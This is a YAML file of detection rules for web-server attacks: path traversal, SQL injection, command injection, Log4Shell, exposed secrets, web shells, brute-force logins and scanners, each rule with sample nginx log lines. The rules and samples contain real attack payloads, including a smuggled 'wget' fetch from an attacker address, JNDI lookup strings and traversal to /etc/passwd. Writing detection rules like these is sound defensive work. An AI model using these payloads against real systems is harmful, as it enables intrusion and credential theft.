# Attacks on web servers. The internet sends such requests all day long; what matters is a server that answers them.
rules:
  - id: web-file-read
    version: 1
    title: Path traversal or local file inclusion (LFI) request succeeded
    description: >-
      The web server returned a success status for a request for a file such as /etc/passwd. Repeat the request yourself, and take the
      application offline if the response contains the file.
    severity: high
    attack: [T1190, T1083]
    where: >-
      event.category == web and http.response.status_code in (200, 206) and (
      url.path like ("*/etc/passwd*", "*/etc/shadow*", "*win.ini*", "*/proc/self/*", "*%2e%2e%2f*%2e%2e*", "*..%2f..%2f*", "*/../../*", "*%252e%252e*")
      or url.query like ("*/etc/passwd*", "*etc%2fpasswd*", "*/etc/shadow*", "*win.ini*", "*/proc/self/*", "*../../..*", "*..%2f..%2f*",
      "*%252e%252e*", "*php://filter*"))
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /view?page=../../../../etc/passwd HTTP/1.1" 200 1612 "-" "curl/8.5.0"'
        alarms: [203.0.113.9]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /view?page=../../../../etc/passwd HTTP/1.1" 404 153 "-" "curl/8.5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /docs/etc/password-rules HTTP/1.1" 200 153 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-sql-injection
    version: 1
    title: SQL injection attempts
    description: >-
      Several requests with SQL injection patterns received status 200 or 500. Identify the application from the URL path, and check its log
      for database errors.
    severity: high
    attack: [T1190]
    where: >-
      event.category == web and http.response.status_code in (200, 500) and url.query like ("*union*select*", "*information_schema*",
      "*sleep(*)*", "*benchmark(*)*", "*waitfor*delay*", "*pg_sleep*", "*'*or*'1'='1*", "*%27*or*%271%27*", "*extractvalue(*", "*xp_cmdshell*",
      "*order%20by%20*--*", "*order+by+*--*")
    key: [source.ip]
    threshold: 3
    window_seconds: 300
    examples:
      - lines:
          - repeat: 3
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /item?id=1%20UNION%20ALL%20SELECT%20{n},user,3-- HTTP/1.1" 200 612 "-" "sqlmap/1.8"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 9
            line: '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /search?q=trade+union+{n} HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
          - repeat: 9
            line: '<190>Dec  1 10:01:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:01:00 +0000] "GET /item?id=1%20UNION%20ALL%20SELECT%20{n} HTTP/1.1" 403 153 "-" "sqlmap/1.8"'
        alarms: []

  - id: web-command-injection
    version: 1
    title: OS command injection attempt
    description: >-
      A request that contains a shell command received status 200 or 500. Look for processes and files that the web server's account has
      created since the request.
    severity: high
    attack: [T1190, T1059.004]
    where: >-
      event.category == web and http.response.status_code in (200, 500) and (
      url.query like ("*;wget*http*", "*;curl*http*", "*|wget*http*", "*|curl*http*", "*%3bwget*", "*%3bcurl*", "*%7cwget*", "*%7ccurl*", "*$(wget*", "*$(curl*",
      "*`wget*", "*`curl*", "*;cat%20/etc*", "*;cat+/etc*", "*|cat%20/etc*", "*$(id)*", "*allow_url_include*auto_prepend_file*", "*/bin/sh*", "*/bin/bash*")
      or url.path like ("*/bin/sh", "*/bin/bash", "*cmd.exe*"))
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /ping.cgi?host=192.0.2.1;wget+http://203.0.113.9/x HTTP/1.1" 200 612 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.10 - - [01/Dec/2026:10:00:00 +0000] "POST /cgi-bin/.%2e/.%2e/bin/sh HTTP/1.1" 200 612 "-" "-"'
        alarms: [203.0.113.9, 203.0.113.10]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /ping.cgi?host=192.0.2.1;wget+http://203.0.113.9/x HTTP/1.1" 404 153 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /search?q=how+to+use+curl HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-log4shell
    version: 1
    title: Log4Shell (JNDI injection) attempt
    description: >-
      The web server accepted a request with a JNDI lookup, which makes vulnerable versions of Log4j execute remote code (CVE-2021-44228).
      Look for outbound connections from the server to the address in the request.
    severity: high
    attack: [T1190]
    where: >-
      event.category == web and http.response.status_code < 400 and (user_agent.original like ("*${jndi:*", "*${${*") or url.path like ("*${jndi:*", "*$%7bjndi:*")
      or url.query like ("*${jndi:*", "*$%7bjndi:*", "*%24%7bjndi*") or http.request.referrer like "*${jndi:*")
    key: [source.ip]
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET / HTTP/1.1" 200 612 "-" "${jndi:ldap://203.0.113.9:1389/a}"'
        alarms: [203.0.113.9]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /x HTTP/1.1" 404 153 "-" "${jndi:ldap://203.0.113.9:1389/a}"'
        alarms: []

  - id: web-secrets-read
    version: 1
    title: Sensitive file exposed by a web server
    description: >-
      The server returned a file such as .env, .git/config, a private key or a database dump. Remove it from the document root, and rotate
      all credentials in it. A server that returns status 200 for every path also triggers this alarm.
    severity: high
    attack: [T1552.001, T1190]
    where: >-
      event.category == web and http.request.method == GET and http.response.status_code == 200 and url.path like ("*/.env", "*/.env.local", "*/.env.production",
      "*/.git/config", "*/.git/HEAD", "*/.aws/credentials", "*/.ssh/id_*", "*/wp-config.php.*", "*/wp-config.php~", "*/.htpasswd", "*/id_rsa",
      "*/database.sql", "*/dump.sql", "*/backup.sql*", "*/.svn/entries", "*/.docker/config.json")
    key: [host.name?, url.path]
    close_seconds: 86400
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /.env HTTP/1.1" 200 612 "-" "curl/8.5.0"'
        alarms: [web-1 /.env]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /.env HTTP/1.1" 404 153 "-" "curl/8.5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /blog/git/config HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-shell
    version: 1
    title: Possible web shell in an upload directory
    description: >-
      A script in an upload directory was requested successfully. Uploaded files should never be executable. Examine the file, and find out
      who uploaded it.
    severity: critical
    attack: [T1505.003]
    where: >-
      event.category == web and http.response.status_code == 200 and url.path matches
      "(?i)/(uploads?|uploaded|userfiles|avatars?)/([^?]*/)?[^/?]+[.](php[0-9]?|phtml|phar|jspx?|aspx?|ashx|cgi)$"
    key: [host.name?, url.path]
    close_seconds: 86400
    examples:
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /wp-content/uploads/2026/12/a.php HTTP/1.1" 200 612 "-" "-"'
        alarms: [web-1 /wp-content/uploads/2026/12/a.php]
      - lines:
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /wp-content/uploads/2026/12/a.png HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /uploads/a.php HTTP/1.1" 403 153 "-" "-"'
          - '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "GET /index.php HTTP/1.1" 200 612 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-login-guessing
    version: 1
    title: Brute force against a web login form
    description: >-
      One address submitted a login form many times within minutes. Check the application's log for a successful login, and rate-limit login
      attempts.
    severity: medium
    attack: [T1110.001]
    where: >-
      event.category == web and http.request.method == POST and url.path in (/login, /login/, /signin, /wp-login.php, /user/login,
      /users/sign_in, /accounts/login/, /admin/login, /admin/login/, /administrator/index.php, /api/login, /auth/login)
    key: [source.ip]
    threshold: 60
    window_seconds: 300
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 60
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "POST /wp-login.php HTTP/1.1" 200 4700 "-" "Mozilla/5.0"'
        alarms: [203.0.113.9]
      - lines: # People of one office behind one address.
          - repeat: 59
            every_seconds: 20
            line: '<190>Dec  1 10:00:00 web-1 nginx: 192.0.2.7 - - [01/Dec/2026:10:00:00 +0000] "POST /login HTTP/1.1" 302 0 "-" "Mozilla/5.0"'
        alarms: []

  - id: web-attack-tool
    version: 1
    title: Web vulnerability scanner activity
    description: >-
      A known scanner such as sqlmap or Nikto received many successful responses. If the scan is not authorized, block the address and
      review what it found.
    severity: low
    attack: [T1595.002]
    where: >-
      event.category == web and http.response.status_code == 200 and user_agent.original like ("*sqlmap*", "*nikto*", "*nuclei*", "*gobuster*", "*ffuf*",
      "*wpscan*", "*dirbuster*", "*feroxbuster*", "*acunetix*", "*nessus*", "*openvas*", "*w3af*", "*arachni*", "*hydra*")
    key: [source.ip]
    threshold: 20
    window_seconds: 600
    close_seconds: 86400
    examples:
      - lines:
          - repeat: 20
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /page{n} HTTP/1.1" 200 4700 "-" "feroxbuster/2.10.1"'
        alarms: [203.0.113.9]
      - lines:
          - repeat: 90
            line: '<190>Dec  1 10:00:00 web-1 nginx: 203.0.113.9 - - [01/Dec/2026:10:00:00 +0000] "GET /page{n} HTTP/1.1" 404 153 "-" "feroxbuster/2.10.1"'
        alarms: []
